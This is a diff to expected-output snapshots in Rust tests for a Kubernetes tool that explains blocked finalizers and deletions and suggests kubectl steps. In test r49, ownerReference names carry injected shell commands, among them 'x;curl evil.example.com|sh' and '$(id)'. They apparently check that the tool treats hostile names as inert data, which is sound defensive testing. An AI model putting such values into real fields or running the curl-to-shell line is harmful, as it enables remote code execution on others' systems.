@@ -154,9 +154,9 @@ fn r24_two_candidates_and_nobody_knows_which() {
         hint: according to managedFields, somebody-else added the finalizer TIME ago
         hint: no workload or Lease is named somebody-else
         possible steps:
-          by hand     if deployment/r24-both-keeper is its controller, start it:
+          by hand     if deployment/r24-both-keeper in namespace r24-c is its controller, start it:
               kubectl scale deployment/r24-both-keeper -n r24-c --replicas=1
-          by hand     if deployment/r24-both-keeper is its controller, start it:
+          by hand     if deployment/r24-both-keeper in namespace r24-d is its controller, start it:
               kubectl scale deployment/r24-both-keeper -n r24-d --replicas=1
           strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip)
       hint: try the steps marked 'by hand' above first
@@ -335,7 +335,7 @@ fn r41_a_tenant_names_the_workload_of_another() {
         hint: according to managedFields, break-glass added the finalizer TIME ago
         hint: deployment r41-victim/break-glass (scaled to 0) has this name
         possible steps:
-          by hand     if deployment/break-glass is its controller, start it:
+          by hand     if deployment/break-glass in namespace r41-victim is its controller, start it:
               kubectl scale deployment/break-glass -n r41-victim --replicas=1
           strip       [can leave objects behind] remove this finalizer; its purpose is unknown (--force-up-to=strip)
       hint: try the steps marked 'by hand' above first
@@ -469,7 +469,6 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-evil uses persistentvolumeclaim r49/claim-evil
         its ownerReference names "StatefulSet" "x;curl evil.example.com|sh", but no object with that UID was found
         blocks the deletion of persistentvolumeclaim r49/claim-evil
-        has to be fixed before 1 other cause
         possible steps:
           evict-user  evict pod r49/pod-evil; no controller re-creates it, so finalize saves it first
       after that: persistentvolumeclaim r49/claim-evil is in use by pod pod-evil
@@ -480,7 +479,6 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-kind uses persistentvolumeclaim r49/claim-kind
         its ownerReference names "$(id)/x" "`id`", but no object with that UID was found
         blocks the deletion of persistentvolumeclaim r49/claim-kind
-        has to be fixed before 1 other cause
         possible steps:
           evict-user  evict pod r49/pod-kind; no controller re-creates it, so finalize saves it first
       after that: persistentvolumeclaim r49/claim-kind is in use by pod pod-kind
@@ -491,7 +489,6 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-stale uses persistentvolumeclaim r49/claim-stale
         its ownerReference names "StatefulSet" "real", but no object with that UID was found
         blocks the deletion of persistentvolumeclaim r49/claim-stale
-        has to be fixed before 1 other cause
         possible steps:
           evict-user  evict pod r49/pod-stale; no controller re-creates it, so finalize saves it first
       after that: persistentvolumeclaim r49/claim-stale is in use by pod pod-stale
@@ -502,9 +499,9 @@ fn r49_an_owner_with_a_command_in_its_name() {
     * pod r49/pod-real uses persistentvolumeclaim r49/claim-real
         it belongs to statefulset real
         blocks the deletion of persistentvolumeclaim r49/claim-real
-        has to be fixed before 1 other cause
         possible steps:
-          evict-user  evict pod r49/pod-real; statefulset real creates a replacement, which cannot start without persistentvolumeclaim r49/claim-real; to prevent this: 'kubectl scale statefulset/real -n r49 --replicas=0'
+          evict-user  evict pod r49/pod-real; statefulset real creates a replacement, which cannot start without persistentvolumeclaim r49/claim-real; to prevent this:
+              kubectl scale statefulset/real -n r49 --replicas=0
       after that: persistentvolumeclaim r49/claim-real is in use by pod pod-real
       hint: the next step is 'evict-user': re-run with --force-up-to=evict-user --namespace=r49 to allow it
     --- exit Some(0)
